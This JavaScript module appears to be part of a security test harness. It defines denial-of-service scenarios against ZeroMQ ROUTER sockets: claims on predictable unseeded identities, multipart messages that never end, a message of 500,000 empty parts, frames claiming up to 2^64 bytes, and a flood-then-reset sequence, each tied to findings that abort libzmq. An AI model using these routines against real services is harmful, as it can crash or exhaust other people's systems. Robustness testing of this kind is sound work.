/** What reaches libzmq before any frame is read: claimed ids, parts without end, huge parts. */
const CLAIMS = 12
const CONNECTIONS = 40
const EMPTY = Buffer.alloc(0)
/** Where ROUTERs of a process begin to count, by the order of their creation: nothing is seeded. */
const FIRST_IDS = [0x6b8b4567, 0xe43c9869, 0xf4b0dc51, 0x2ae8944a, 0xa38e1f29]
/** More than twice the receive mark that a ROUTER of this library had. */
const UNREAD_MESSAGES = 600
const RESET_MS_MAX = 5
/** What is sent in one attempt: enough to see that nothing bounds it. */
const ENDLESS_BYTES_MAX = 128 * 2 ** 20
const TINY_PARTS_MAX = 2_000_000
const ENDED_PARTS = 500_000
const HEAP_MB = 64

/** Sends parts of a message that does not end. */
async function endless(attacker, body, count) {
  const client = await attacker.raw()
  // A hardened node takes little before the first frame.
  client.send([attacker.hello([])])
  for (let sent = 0; sent < count && !attacker.over; sent++) {
    attacker.count('parts')
    if (client.sendPart(body, true) && sent % 1_000 !== 0) continue
    await Promise.race([attacker.wait(50), client.write(EMPTY)])
    if (client.socket.destroyed) return
    while (client.socket.writableLength > 2 ** 20 && !attacker.over) await attacker.wait(1)
  }
  await attacker.wait(500)
}

function endedParts() {
  return Array.from({ length: ENDED_PARTS }, () => EMPTY)
}

async function sendEnded(attacker) {
  const link = await attacker.connect()
  await attacker.greet(link)
  attacker.count('messages')
  await link.send(endedParts())
  await attacker.untilOver()
}

function identity(counter) {
  const id = Buffer.alloc(5)
  id.writeUInt32BE(counter >>> 0, 1)
  return id
}

async function hugeFrame(attacker) {
  for (const length of [
    17n * 2n ** 20n,
    2n ** 32n,
    2n ** 40n,
    2n ** 62n,
    2n ** 63n,
    2n ** 64n - 1n,
  ]) {
    if (attacker.over) return
    const client = await attacker.raw()
    const head = Buffer.alloc(9)
    head[0] = 2
    head.writeBigUInt64BE(length, 1)
    client.socket.write(head)
    attacker.count('frames')
    client.socket.write(Buffer.alloc(65_536))
    await Promise.race([client.closed, attacker.wait(200)])
    client.close()
  }
}

/** Sends more messages at once than are read at once, a PING behind them, and a reset. */
async function reset(attacker) {
  const client = await attacker.raw()
  attacker.count('resets')
  client.socket.cork()
  for (let sent = 0; sent < UNREAD_MESSAGES; sent++) client.send([Buffer.from('x')])
  client.sendCommand('PING', Buffer.from([0, 100]))
  client.socket.uncork()
  await attacker.wait(Math.random() * RESET_MS_MAX)
  client.socket.resetAndDestroy()
}

export const PARTS = [
  {
    name: 'claimed-ids',
    letter: 'b',
    // All connections that an outsider opens by hand end like these.
    roles: ['outsider', 'member'],
    finding: 'F1',
    abortsLibzmq: 'D-042',
    about: `${CLAIMS * FIRST_IDS.length} connections claim ids that a ROUTER will draw next`,
    run: async (attacker) => {
      for (let id = 0; id < CLAIMS; id++) {
        for (const first of FIRST_IDS) {
          const client = await attacker.raw({ claims: { identity: identity(first + id) } })
          client.send([attacker.hello([])])
          attacker.count('claims')
        }
      }
      for (let id = 0; id < CONNECTIONS; id++) await attacker.raw()
      await attacker.wait(300)
    },
  },
  {
    name: 'reset',
    letter: 'b',
    finding: 'F2',
    about: `${UNREAD_MESSAGES} small messages and a PING at once, and a reset`,
    run: reset,
  },
  {
    name: 'endless-multipart',
    letter: 'b',
    finding: 'F3',
    abortsLibzmq: 'D-042',
    about: `a message of parts of 4 KB that does not end, up to ${ENDLESS_BYTES_MAX / 2 ** 20} MiB`,
    run: (attacker) => endless(attacker, Buffer.alloc(4_096), ENDLESS_BYTES_MAX / 4_096),
  },
  {
    name: 'tiny-parts',
    letter: 'b',
    finding: 'F3',
    abortsLibzmq: 'D-042',
    about: `a message of up to ${TINY_PARTS_MAX} empty parts that does not end`,
    run: (attacker) => endless(attacker, EMPTY, TINY_PARTS_MAX),
  },
  {
    name: 'ended-multipart',
    letter: 'b',
    finding: 'F3',
    abortsLibzmq: 'D-042',
    secondsMax: 20,
    about: `one message of ${ENDED_PARTS} empty parts`,
    run: sendEnded,
  },
  {
    name: 'ended-multipart-heap',
    letter: 'b',
    finding: 'F3',
    abortsLibzmq: 'D-042',
    secondsMax: 20,
    heapMb: HEAP_MB,
    about: `the same, to a victim with a heap of ${HEAP_MB} MB`,
    run: sendEnded,
  },
  {
    name: 'ended-multipart-listener',
    letter: 'b',
    finding: 'F3',
    abortsLibzmq: 'D-042',
    secondsMax: 20,
    talks: true,
    about: `one message of ${ENDED_PARTS} empty parts from a listener`,
    run: async (attacker) => {
      const listener = await attacker.listen()
      const { id } = await listener.caller()
      attacker.count('messages')
      await listener.sendParts(id, endedParts())
      await attacker.untilOver()
    },
  },
  {
    name: 'huge-frames',
    letter: 'b',
    about: 'frames that claim 17 MiB to 2^64 bytes',
    run: hugeFrame,
  },
]
